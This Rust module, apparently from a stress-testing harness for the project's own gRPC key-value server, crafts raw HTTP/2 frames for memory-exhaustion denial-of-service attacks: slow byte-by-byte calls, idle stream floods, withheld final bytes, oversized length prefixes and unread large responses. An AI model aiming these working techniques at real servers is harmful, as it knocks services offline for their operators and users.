//! gRPC calls that consume server memory: oversized or incomplete messages, idle streams and unread responses.

use std::{io, time::Duration};

use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::TcpStream,
    time::sleep,
};

use super::{
    AttackState, floods,
    frames::{
        ACK, DATA, END_HEADERS, END_STREAM, HEADER_BYTES, HEADERS, SAME_CALL_HEADERS, SETTINGS, WINDOW_UPDATE,
        call_headers, frame, handshake, header, indexed_call_headers, single, streaming,
    },
};
use crate::{honest::LARGE_KEY, kinds::Port};

const MIB: usize = 1024 * 1024;
/// Payload size of the DATA frames that carry messages. Every HTTP/2 server accepts frames of this size.
const FRAME_BYTES: usize = 16 * 1024;
/// HTTP/2 flow control window for data from the server, in bytes. It is large enough never to fill up.
const WINDOW_BYTES: u32 = 1 << 30;
/// Number of responses that each connection requests and never reads.
const UNREAD_RESPONSES: u32 = 200;

/// Returns the maximum number of concurrent streams per connection that the server allows on `port`.
fn streams_max(port: Port) -> u32 {
    if port == Port::Peer { 256 } else { 1_280 }
}

/// Returns the first `count` client-initiated stream ids, which are the odd numbers.
fn streams(count: u32) -> impl Iterator<Item = u32> {
    (0..count).map(|number| 2 * number + 1)
}

/// Returns the gRPC length prefix for an uncompressed message of `length` bytes.
fn prefix(length: u32) -> [u8; 5] {
    let length = length.to_be_bytes();
    [0, length[0], length[1], length[2], length[3]]
}

/// Returns an HTTP/2 handshake followed by the start of a gRPC call whose message is never completed. The attacker
/// sends this data one byte at a time.
pub(super) fn slow_call(port: Port) -> Vec<u8> {
    let headers = frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port)));
    [handshake(WINDOW_BYTES), headers, frame(DATA, 0, 1, &prefix(1_000))].concat()
}

/// Returns the frames that open the maximum number of streams without sending a message on any of them.
pub(super) fn open_streams(port: Port) -> Vec<u8> {
    let mut frames = frame(HEADERS, END_HEADERS, 1, &indexed_call_headers(streaming(port)));
    for stream in streams(streams_max(port)).skip(1) {
        frames.extend(frame(HEADERS, END_HEADERS, stream, &SAME_CALL_HEADERS));
    }
    frames
}

/// Returns the maximum message size that the server accepts on `port`, in bytes.
fn message_bytes_max(port: Port) -> usize {
    if port == Port::Peer { 8 * MIB } else { 4 * MIB }
}

/// Performs a valid HTTP/2 handshake. This includes acknowledging the server's SETTINGS (its first frame), because the
/// server's flow control windows only apply after that.
async fn complete_handshake(mut stream: TcpStream) -> io::Result<TcpStream> {
    stream.write_all(&handshake(WINDOW_BYTES)).await?;
    let mut header = [0; HEADER_BYTES];
    stream.read_exact(&mut header).await?;
    stream.write_all(&frame(SETTINGS, ACK, 0, &[])).await?;
    Ok(stream)
}

/// Sends a message of nearly the maximum size on every stream, but withholds each message's last byte.
///
/// The attacker doesn't track HTTP/2 flow control windows. The server extends them as it reads, and any data that it
/// doesn't accept stays queued at the sender.
pub(super) async fn unfinished(crowd: &AttackState, stream: TcpStream) -> io::Result<()> {
    let (read, mut write) = complete_handshake(stream).await?.into_split();
    let length = message_bytes_max(crowd.port) - 1024;
    let send = async {
        for stream in streams(streams_max(crowd.port)) {
            write.write_all(&frame(HEADERS, END_HEADERS, stream, &call_headers(single(crowd.port)))).await?;
            write.write_all(&frame(DATA, 0, stream, &prefix(length as u32))).await?;
            let mut left = length - 1;
            while left > 0 {
                let piece = left.min(FRAME_BYTES);
                write.write_all(&header(piece, DATA, 0, stream)).await?;
                write.write_all(&vec![7; piece]).await?;
                crowd.sent(piece);
                left -= piece;
                // Let other connections run, and give the server time to extend its windows.
                tokio::task::yield_now().await;
            }
            sleep(Duration::from_millis(5)).await;
        }
        std::future::pending::<io::Result<()>>().await
    };
    tokio::select! {
        read = floods::discard(read) => read,
        sent = send => sent,
    }
}

/// Opens one stream after another, and starts an oversized message on each. If `number` is even, the length prefix
/// claims 4 GiB. If it is odd, the prefix exceeds the server's limit by 1 MiB.
pub(super) async fn big_messages(crowd: &AttackState, stream: TcpStream, number: usize) -> io::Result<()> {
    let (read, mut write) = complete_handshake(stream).await?.into_split();
    let send = async {
        for stream in streams(100_000) {
            let claimed =
                if number.is_multiple_of(2) { u32::MAX as usize } else { message_bytes_max(crowd.port) + MIB };
            write.write_all(&frame(HEADERS, END_HEADERS, stream, &call_headers(single(crowd.port)))).await?;
            write.write_all(&frame(DATA, 0, stream, &prefix(claimed as u32))).await?;
            for _ in 0..8 {
                write.write_all(&frame(DATA, 0, stream, &[7; FRAME_BYTES])).await?;
                crowd.sent(FRAME_BYTES);
                tokio::task::yield_now().await;
            }
        }
        Ok(())
    };
    tokio::select! {
        read = floods::discard(read) => read,
        sent = send => sent,
    }
}

/// Requests many large responses with a huge flow control window, and never reads them.
pub(super) async fn never_reads(crowd: &AttackState, stream: TcpStream) -> io::Result<()> {
    let mut get = vec![0x0a, u8::try_from(LARGE_KEY.len()).unwrap_or(0)];
    get.extend(LARGE_KEY.as_bytes());
    let message = [&prefix(get.len() as u32)[..], &get].concat();
    let mut bytes = handshake(WINDOW_BYTES);
    bytes.extend(frame(WINDOW_UPDATE, 0, 0, &WINDOW_BYTES.to_be_bytes()));
    for stream in streams(UNREAD_RESPONSES) {
        bytes.extend(frame(HEADERS, END_HEADERS, stream, &call_headers("/kv.v1.Kv/Get")));
        bytes.extend(frame(DATA, END_STREAM, stream, &message));
    }
    let (read, mut write) = stream.into_split();
    write.write_all(&bytes).await?;
    crowd.sent(bytes.len());
    // Without reading, a closed connection can only be detected by a failed write, so send an empty SETTINGS frame
    // periodically.
    loop {
        sleep(Duration::from_secs(1)).await;
        write.write_all(&frame(SETTINGS, 0, 0, &[])).await?;
        if read.is_closed_by_peer()? {
            return Ok(());
        }
    }
}

/// Detects whether the peer closed a connection, without reading from the socket.
trait PeerClosed {
    fn is_closed_by_peer(&self) -> io::Result<bool>;
}

impl PeerClosed for tokio::net::tcp::OwnedReadHalf {
    fn is_closed_by_peer(&self) -> io::Result<bool> {
        Ok(self.as_ref().take_error()?.is_some())
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn calls_are_as_they_should_be() {
        assert_eq!(prefix(u32::MAX), [0, 255, 255, 255, 255]);
        assert_eq!(streams(3).collect::<Vec<_>>(), [1, 3, 5]);
        assert!(open_streams(Port::Client).len() < 64 * 1024, "it fits the buffers of a connection");
    }
}
